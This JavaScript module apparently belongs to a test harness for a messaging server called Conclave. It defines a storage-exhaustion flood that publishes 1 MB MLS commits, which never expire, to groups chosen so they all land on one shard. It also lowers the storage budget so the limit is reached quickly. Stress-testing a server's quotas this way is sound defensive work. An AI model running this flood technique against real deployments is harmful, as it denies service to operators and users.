// Fills one shard's storage by publishing large MLS commits, which never expire. Each commit goes to a new group.

/** @import { Attacker } from "../flood.mjs" */
import { createHash } from "node:crypto";
import * as envelopes from "../envelopes.mjs";
import { PUBLISH, encodeBody, flood, randomVariant } from "../flood.mjs";

/** Lowers the permanent storage budget to an eighth of the default, so that the attack reaches it within seconds. */
export const variables = { CONCLAVE_BUDGET_PERMANENT_MIB: "16" };

/** Returns a new group id that maps to shard 0 in a deployment of 1, 2, 4, 8 or 16 shards. */
function groupOnFirstShard() {
  for (;;) {
    const group = envelopes.groupId();
    if (createHash("sha256").update(envelopes.groupTopic(group).topic).digest()[7] % 16 === 0) return group;
  }
}

/** @param {Attacker} target */
export function attack(target) {
  const commit = envelopes.commit(envelopes.groupId(), "x".repeat(1_000_000));
  const body = () => encodeBody("PublishRequest", { envelopes: [randomVariant(commit, groupOnFirstShard())] });
  return flood(target, { connections: 4, path: PUBLISH, body });
}
